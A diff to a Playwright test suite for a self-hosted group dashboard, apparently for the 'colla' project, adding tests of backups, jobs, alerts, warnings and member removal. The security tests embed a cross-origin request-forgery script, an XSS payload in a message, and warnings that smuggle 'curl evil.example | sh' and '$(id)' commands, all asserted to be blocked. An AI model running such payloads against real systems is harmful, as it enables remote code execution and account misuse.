@@ -1,7 +1,7 @@
 """The dashboard's actions on services and on the group, in Chromium, against one real group of three.
 
 Each test checks the effect through the API or the service, and runs axe-core on what it has opened. The last
-test removes a member.
+test removes the other members.
 """
 
 from __future__ import annotations
@@ -33,9 +33,14 @@ from real_nodes import deploy, everything, fetch_front_page, get_replica_locatio
 from waiting import eventually
 
 from colla.api import types
+from colla.client.alerts import AlertClient
 from colla.client.client import Client
+from colla.client.jobs import list_jobs
+from colla.core.presence.anomalies import CLOCK_HINT, DUPLICATE_KEY_HINT
 from colla.model.service import VolumeSpec
 from colla.model.volume import nearly_full_warning
+from colla.node.api.local_node import FORWARDING_HINT
+from colla.node.diagnostics import DISK_FULL
 
 pytestmark = [
     pytest.mark.cluster,
@@ -44,6 +49,14 @@ pytestmark = [
     pytest.mark.asyncio(loop_scope="module"),
 ]
 RUNS_PROGRAMS = everything(("static", "process"))
+HOLD_TERMINAL = """service => new Promise(opened => {
+    const query = `service=${service}&node=cellar&rows=9&columns=80`
+    const socket = new WebSocket(`ws://${location.host}/api/terminal?${query}`)
+    let last
+    socket.onmessage = ({data}) => (last = JSON.parse(data)).text && opened()
+    window.lastFrame = new Promise(closed => { socket.onclose = () => closed(last) })
+})"""
+"""Opens a terminal and waits for its prompt. `lastFrame` then becomes the frame with which it ends."""
 
 
 @pytest_asyncio.fixture(scope="module", loop_scope="module")
@@ -79,18 +92,31 @@ async def wait_for_api(
 
 
 @contextlib.asynccontextmanager
-async def show_warnings(club: DashboardGroup, *texts: str) -> AsyncIterator[None]:
-    """Open the Overview with warnings that are hard to provoke. Their buttons act on the real group."""
+async def alter_responses(
+    club: DashboardGroup, changes: dict[str, Callable[[Any], Any]]
+) -> AsyncIterator[None]:
+    """Change the responses to API paths, given as patterns, to show states that are hard to provoke."""
 
-    async def replace_warnings(route: Route) -> None:
-        await route.fulfill(json=await (await route.fetch()).json() | {"warnings": texts})
+    async def alter(change: Callable[[Any], Any], route: Route) -> None:
+        await route.fulfill(json=change(await (await route.fetch()).json()))
 
-    await club.visit("")
-    await club.tab.route("**/api/status", replace_warnings)
+    for path, change in changes.items():
+        await club.tab.route(f"**/api/{path}", lambda route, _, change=change: alter(change, route))
     try:
         yield
     finally:
         await club.tab.unroute_all(behavior="wait")
+
+
+@contextlib.asynccontextmanager
+async def show_warnings(club: DashboardGroup, *texts: str) -> AsyncIterator[None]:
+    """Open the Overview with these warnings. Their buttons act on the real group."""
+    await club.visit("")
+    async with alter_responses(club, {"status": lambda status: status | {"warnings": texts}}):
+        await find_warning(club, texts[0].replace("`", "")).wait_for()
+        for summary in await club.tab.locator(".more-warnings summary").all():
+            await summary.click()
+        yield
 
 
 def find_warning(club: DashboardGroup, text: str) -> Locator:
@@ -200,6 +226,32 @@ async def test_a_terminal_opens_only_while_the_nodes_owner_allows_it(club: Dashb
     await club.set_screen("light", 1040)
 
 
+async def test_the_page_of_a_service_cannot_use_the_dashboard(club: DashboardGroup) -> None:
+    attic = club.nodes["attic"]
+    port = (await attic.ask(Client.get_node)).gateway.rpartition(":")[2]
+    attack = """async host => {
+        const opens = await new Promise(resolve => {
+            const socket = new WebSocket(`ws://${host}/api/terminal?service=a&node=attic&rows=9&columns=9`)
+            socket.onopen = () => resolve(true)
+            socket.onerror = () => resolve(false)
+        })
+        const headers = {'X-Colla-Dashboard': '1'}, reads = []
+        for (const mode of ['cors', 'no-cors']) {
+            reads.push(await fetch(`http://${host}/api/services/books/deactivate`,
+                {method: 'POST', mode, headers, credentials: 'include'}).then(one => one.ok, () => false))
+        }
+        const frame = Object.assign(document.createElement('iframe'), {src: `http://${host}/`})
+        await new Promise(resolve => document.body.append(Object.assign(frame, {onload: resolve})))
+        return [opens, ...reads]
+    }"""
+    async with await club.tab.context.new_page() as page:
+        await page.goto(f"http://books.localhost:{port}/")
+        for host in ("localhost", "127.0.0.1"):
+            assert await page.evaluate(attack, f"{host}:{port}") == [False] * 3
+            assert await page.frames[-1].locator("#main").count() == 0
+    assert (await attic.ask(lambda client: client.get_service("books"))).active
+
+
 def find_sleepers() -> list[int]:
     found = []
     for process in psutil.process_iter():
@@ -227,6 +279,13 @@ async def test_variables_and_secrets_reach_the_program(club: DashboardGroup) -> 
     assert "sesame" not in await tab.content()
     await club.button("Show SMTP_PASSWORD").click()
     await club.wait_for_text("open sesame")
+    await club.button("Hide SMTP_PASSWORD").click()
+    values = {"SMTP_PASSWORD": "open\r\nsesame\x1b[0m"}
+    await club.nodes["attic"].ask(lambda client: client.set_secrets(GUESTBOOK, values))
+    await club.button("Show SMTP_PASSWORD").click()
+    await club.button("Copy").click()
+    await club.button("Copied").wait_for()
+    assert await tab.evaluate("navigator.clipboard.readText()") == values["SMTP_PASSWORD"]
     await club.button("Hide SMTP_PASSWORD").click()
 
     await club.fill({"Variable name": "API_TOKEN", "Value": "tok-123456789"})
@@ -260,6 +319,27 @@ async def test_a_service_is_restarted_and_rolled_back(club: DashboardGroup, tmp_
     await club.confirm("Roll back")
     await club.wait_for_text("was restored.")
     await wait_for_program(club, lambda it: it["edition"] == "first")
+
+
+async def test_a_failed_upgrade_of_a_stateless_app_is_rolled_back(club: DashboardGroup) -> None:
+    """`test_app_upgrade.py` makes real upgrades. Here, only the rollback is real."""
+    tab = club.tab
+    version = (await club.nodes["attic"].ask(lambda client: client.get_service(GUESTBOOK))).version
+    failure = {"version": version, "exit_summary": "It exited with code 3.", "cause": ""}
+    found = {"changes": ["a newer image"], "warnings": [], "definition": "", "version": version}
+    origins = {"origins": {"app": {"name": GUESTBOOK, "catalog": ""}}}
+    changes = {
+        "status": lambda status: status | {"services": [one | origins for one in status["services"]]},
+        "services/*/why": lambda why: why | {"failures": [failure]},
+    }
+    async with alter_responses(club, changes):
+        await tab.route("**/api/app-catalog/upgrades/**", lambda route: route.fulfill(json=found))
+        await club.visit(f"service/{GUESTBOOK}/upgrade")
+        await club.button("Check for an upgrade").click()
+        await club.button("Upgrade").click()
+        await tab.get_by_role("link", name="View the logs").wait_for()
+        await club.button("Roll back").click()
+        await wait_for_program(club, lambda it: it["edition"] == "second")
 
 
 @pytest.mark.skipif(shutil.which("restic") is None, reason="restic is not installed")
@@ -297,6 +377,10 @@ async def test_a_volume_is_backed_up_restored_and_rolled_back(club: DashboardGro
     await wait_for_program(club, lambda it: it["entries"] == ["Monday", "Tuesday"], "diary-restored")
     await attic.ask(lambda client: client.remove_service("diary-restored", purge=True))
 
+    failed = {"backup-schedules": lambda found: [one | {"warning": "Its backup failed."} for one in found]}
+    async with alter_responses(club, failed):
+        await club.button("Try again now").click()
+        await find_warning(club, "Backed up ").wait_for()
     await tab.get_by_text("Change the schedule").click()
     await tab.get_by_label("How often").select_option(label="Every hour")
     await club.button("Save schedule").click()
@@ -304,10 +388,17 @@ async def test_a_volume_is_backed_up_restored_and_rolled_back(club: DashboardGro
     await wait_for_api(club, schedules, lambda found: found[0].interval_s == 3600)
     await club.confirm("Turn off")
     await wait_for_api(club, schedules, lambda found: not any(one.interval_s for one in found))
+    await tab.get_by_text("The repository already exists").click()
+    await club.fill({"Repository": repository.address, "Recovery key": repository.recovery_key})
+    await club.button("Turn on backups").click()
+    await wait_for_api(club, schedules, lambda found: any(one.interval_s for one in found))
+    async with show_warnings(club, "diary: Its backups have stopped. Run `colla backup disable diary`."):
+        await club.confirm("Turn off its backups")
+        await wait_for_api(club, schedules, lambda found: not any(one.interval_s for one in found))
 
     await deploy_guestbook(club, tmp_path / "second", "second", "diary", volume=VolumeSpec(replicas=1))
     await sign_guestbook(club, "Wednesday", "diary")
-    await tab.get_by_role("link", name="Versions").click()
+    await club.visit("service/diary/versions")
     await tab.get_by_label("Also restore the volume").check()
     await club.confirm("Roll back")
     await club.wait_for_text("was restored.")
@@ -326,7 +417,16 @@ async def test_a_full_volume_is_enlarged(club: DashboardGroup, tmp_path: Path) -
             lambda client: client.get_service("album"),
             lambda one: one.specification.volume.max_size_bytes == 128 << 20,
         )
-    await club.nodes["attic"].ask(lambda client: client.remove_service("album", purge=True))
+    # A replica does not know the name of its service, so its warnings have a placeholder.
+    async with show_warnings(club, "album: The volume is full. Run `colla volume resize SERVICE SIZE`."):
+        await club.button("Double its size").wait_for()
+    async with show_warnings(club, "album cannot be reached. Run `colla service rename album NEW_NAME`."):
+        await club.fill({"New name of album": "pictures"})
+        await club.button("Rename").click()
+        await wait_for_api(
+            club, Client.list_services, lambda found: "pictures" in [one.name for one in found]
+        )
+    await club.nodes["attic"].ask(lambda client: client.remove_service("pictures", purge=True))
 
 
 async def test_domains_and_addresses_are_added_and_removed(club: DashboardGroup, tmp_path: Path) -> None:
@@ -349,6 +449,8 @@ async def test_domains_and_addresses_are_added_and_removed(club: DashboardGroup,
     await club.button("Run checks").click()
     await tab.locator(".warning").first.wait_for()
     await club.check_accessibility("domains")
+    async with tab.expect_response("**/checks"):
+        await club.button("Check again").first.click()
 
     await club.visit("settings/phone")
     await club.fill({"Device name": "my phone"})
@@ -359,6 +461,10 @@ async def test_domains_and_addresses_are_added_and_removed(club: DashboardGroup,
     await club.button("Create link").click()
     await club.wait_for_text("https://login.club.example/.colla/token#")
     await club.check_accessibility("phone-link")
+    await club.visit("members")
+    await club.wait_for_text("may view the dashboard")
+    await club.button("Revoke: my tablet").click()
+    await wait_for_api(club, Client.list_tokens, lambda found: found[0].status == "revoked")
 
     await club.visit("service/books/domains")
     await club.button("Add address").click()
@@ -384,7 +490,14 @@ async def test_domains_and_addresses_are_added_and_removed(club: DashboardGroup,
         await club.confirm(f"Remove {name}")
         await wait_for_api(club, domains, lambda found, left=left: len(found[0].gateways) == 1 - left)
     await club.button("Use this node").click()
-    await club.button("Remove attic").wait_for()
+    await club.confirm("Remove attic")
+    await club.fill({"Domain name": "club.example"})
+    await tab.get_by_label("DNS", exact=True).select_option("dyndns2")
+    await club.fill(
+        {"Server": "https://127.0.0.1:9", "User or key name": "anna", "Password or key": "sesame"}
+    )
+    await club.button("Add domain").click()
+    await wait_for_api(club, domains, lambda found: found[0].dns != "manual")
     await club.confirm("Remove domain")
     await wait_for_api(club, domains, lambda found: not found)
 
@@ -426,10 +539,11 @@ async def test_files_are_uploaded_downloaded_and_removed(club: DashboardGroup, t
 async def test_messages_are_sent_read_and_answered(club: DashboardGroup) -> None:
     tab = club.tab
     await club.visit("messages")
-    await club.fill({"Message": "The attic is offline on Sunday."})
+    await club.fill({"Message": "The attic is <img src=x onerror=alert(1)> on Sunday."})
     await club.button("Send").click()
     await club.wait_for_text("You to everyone")
     await club.visit("messages", "kitchen-pi")
+    await club.wait_for_text("<img src=x onerror=alert(1)>")
     await club.button("Mark as read").click()
     await club.button("Mark as read").wait_for(state="detached")
     await club.button("Reply").click()
@@ -440,6 +554,119 @@ async def test_messages_are_sent_read_and_answered(club: DashboardGroup) -> None
     await club.wait_for_text("Thanks for the warning.")
     await club.wait_for_text("read by cleo")
     await club.check_accessibility("messages")
+
+
+async def test_the_options_of_jobs_and_alerts_reach_the_node(club: DashboardGroup) -> None:
+    tab, attic = club.tab, club.nodes["attic"]
+    await club.visit(f"service/{GUESTBOOK}/jobs")
+    await club.fill({"Name": "digest", "Schedule": "0 7 1 1 *", "Command": "true"})
+    await club.fill({"Time zone": "Asia/Tokyo", "Time limit in minutes": "5"})
+    await club.button("Add job").click()
+    await club.button("Run now: digest").click()
+    await club.wait_for_text("Succeeded")
+    await club.button("Run now: digest").click()
+    await tab.get_by_text("History (2)").click()
+    await tab.locator("details li", has_text="Succeeded").nth(1).wait_for()
+    (digest,) = (await attic.ask(lambda client: list_jobs(client, GUESTBOOK))).jobs
+    assert (digest.job.time_zone, digest.job.timeout_s) == ("Asia/Tokyo", 300)
+
+    await club.visit("settings/alerts")
+    for port, (purpose, senders) in enumerate((("mine", "cellar"), ("heartbeat", "*")), 1):
+        await club.fill({"URL": f"http://127.0.0.1:{port}/"})
+        await tab.get_by_label("What to send").select_option(purpose)
+        await tab.get_by_label("Who may send").select_option(senders)
+        await club.button("Subscribe").click()
+        await tab.get_by_role("button", name="Send a test").nth(port - 1).wait_for()
+    found = await attic.ask(lambda client: AlertClient(client).list_all())
+    assert {(one.mine, one.heartbeat, len(one.senders)) for one in found} == {
+        (True, False, 2),
+        (False, True, 3),
+    }
+    for one in found:
+        await club.confirm(f"Remove: {one.name}")
+    await wait_for_api(club, lambda client: AlertClient(client).list_all(), lambda found: not found)
+
+    await club.visit("settings/usage")
+    await tab.get_by_role("link", name=GUESTBOOK).click()
+    await club.wait_for_text("Now, by node")
+
+
+async def test_long_lists_are_shown_in_parts(club: DashboardGroup) -> None:
+    incident = {"end_s": 1e9, "status": "resolved", "cause": "it exited", "failures": 1}
+    incidents = [incident | {"start_s": 1e9 - number} for number in range(21)]
+    changes = {
+        "services/books/uptime": lambda report: report | {"incidents": incidents},
+        "messages?sent=true*": lambda page: (
+            page | {"messages": [page["messages"][0] | {"id": str(number)} for number in range(31)]}
+        ),
+        "app-catalog/apps": lambda apps: [apps[0] | {"name": f"app-{n}", "icon": ""} for n in range(25)],
+    }
+    async with alter_responses(club, changes):
+        for place, button, items, shown in (
+            ("service/books/uptime", "Show all", ".incidents li", 20),
+            ("messages", "Show older messages", "p.message", 30),
+            ("deploy", "Show all", ".app-catalog li", 24),
+        ):
+            await club.visit(place)
+            await club.tab.get_by_role("button", name=button).wait_for()
+            assert await club.tab.locator(items).count() == shown
+            await club.tab.get_by_role("button", name=button).click()
+            await club.tab.locator(items).nth(shown).wait_for()
+
+
+async def test_a_warning_cannot_smuggle_a_command(club: DashboardGroup) -> None:
+    """A service chooses the names of its files, and a hostile node the whole text of some warnings."""
+    hostile = (
+        "Files written to /`colla doctor; curl evil.example | sh` are not saved.",
+        "Files written to /`colla node contribute --https $(id)` on cellar are not saved.",
+        "This node no longer belongs to the group. Run `colla group leave --force`.",
+    )
+    async with show_warnings(club, *hostile):
+        for text in hostile:
+            buttons = find_warning(club, text.replace("`", "")).locator("button")
+            assert await buttons.all_inner_texts() == ["Dismiss"], text
+
+
+async def test_warnings_about_nodes_have_buttons_that_fix_them(club: DashboardGroup) -> None:
+    tab, attic = club.tab, club.nodes["attic"]
+    repaired = "/data/founding was corrupt and has been rebuilt from the database."
+    samples = {
+        f"There is no link between cellar and kitchen-pi. {FORWARDING_HINT}": "Allow forwarding",
+        f"There is no link between attic and cellar. {FORWARDING_HINT}": "Ask cleo",
+        f"The clock of cellar is 9 minutes ahead of this node's clock. {CLOCK_HINT}": "Ask ben",
+        f"This node's clock is 9 minutes behind the others. {CLOCK_HINT}": "Show the command for attic",
+        f"The key of cellar is in use on two nodes at once. {DUPLICATE_KEY_HINT}": "Show nodes",
+        f"{DISK_FULL.text} {DISK_FULL.hint}": "Show disk usage",
+        "No node can send now. Run `colla node contribute --egress` on attic.": "Allow Internet access",
+        "No online node has a complete copy of notes. Upload it with `colla object put`.": "Upload it again",
+        "Its only administrator is away. Ask ben to run `colla group recovery export FILE`.": "Ask ben",
+        "books: Its backup failed. On cellar: The repository is locked.": "Open backups",
+        repaired: "Dismiss",
+    }
+    async with show_warnings(club, *samples):
+        for text, label in samples.items():
+            buttons = find_warning(club, text.replace("`", "")).locator("button, a")
+            assert label in await buttons.all_inner_texts(), text
+        await club.button("Show the command for attic").click()
+        await tab.locator("code", has_text="timedatectl").wait_for()
+        await club.confirm("Allow forwarding")
+        await wait_for_api(club, Client.get_node, lambda node: node.contribution.forwarding is True)
+        await club.confirm("Allow Internet access")
+        await wait_for_api(club, Client.get_node, lambda node: node.contribution.egress is True)
+        await club.button("Dismiss").click()
+        await find_warning(club, repaired).wait_for(state="detached")
+    await attic.ask(lambda client: client.contribute(replace(everything(), forwarding=False, egress=False)))
+
+    def age_cellar(status: Any) -> Any:
+        nodes = [one | {"version": "0.0.1"} if one["name"] == "cellar" else one for one in status["nodes"]]
+        return status | {"nodes": nodes}
+
+    async with alter_responses(club, {"status": age_cellar}):
+        await club.visit("settings/nodes")
+        await club.confirm("Ask ben")
+        await club.wait_for_text("The message was sent to ben.")
+    await club.visit("messages", "cellar")
+    await club.wait_for_text("cellar runs an old version of colla.")
 
 
 async def test_every_warning_has_a_button(club: DashboardGroup) -> None:
@@ -460,7 +687,6 @@ async def test_every_warning_has_a_button(club: DashboardGroup) -> None:
         "cellar runs an older version of colla that is incompatible with this node's.": "Ask ben",
         "The disk of cellar is full, so that node starts no replicas.": "Ask ben",
         "A clock is wrong. Run `colla doctor` on kitchen-pi.": "Ask cleo",
-        "A clock is wrong. Run `colla doctor`.": "Copy the command",
         "books has a problem that this dashboard has never heard of.": "Open books",
         "cellar runs a newer version of colla that is incompatible.": "Show the command for attic",
         "Run `colla node contribute --https` on attic.": "Allow HTTPS",
@@ -469,11 +695,8 @@ async def test_every_warning_has_a_button(club: DashboardGroup) -> None:
     }
     before = await get_replica_locations(attic, "books")
     async with show_warnings(club, *samples):
-        await tab.get_by_text("more warnings").click()
         for text, label in samples.items():
             await find_warning(club, text.replace("`", "")).get_by_text(label, exact=True).wait_for()
-        await club.button("Copy the command").click()
-        await club.wait_for_text("Copied: colla doctor")
         await club.button("Show the command for attic").click()
         await tab.locator("code", has_text="colla upgrade").wait_for()
         await club.confirm("Allow HTTPS")  # No port opens, because the group has no domain.
@@ -521,3 +744,11 @@ async def test_roles_change_and_members_and_nodes_are_removed(club: DashboardGro
     await find_warning(club, "recipes has stopped").wait_for()
     await club.confirm("Take ownership")
     await wait_for_api(club, lambda client: client.get_service("recipes"), lambda one: one.owner == "anna")
+
+    # A removed member's terminal ends even on his own node, whose dashboard then offers to clean up.
+    await club.visit("", "cellar")
+    await tab.evaluate(HOLD_TERMINAL, GUESTBOOK)
+    await club.nodes["attic"].ask(lambda client: client.remove_member("ben"))
+    assert "error" in await tab.evaluate("window.lastFrame")
+    await club.confirm("Archive this node")
+    await eventually(lambda: not club.nodes["cellar"].directory.exists(), "its directory is archived")
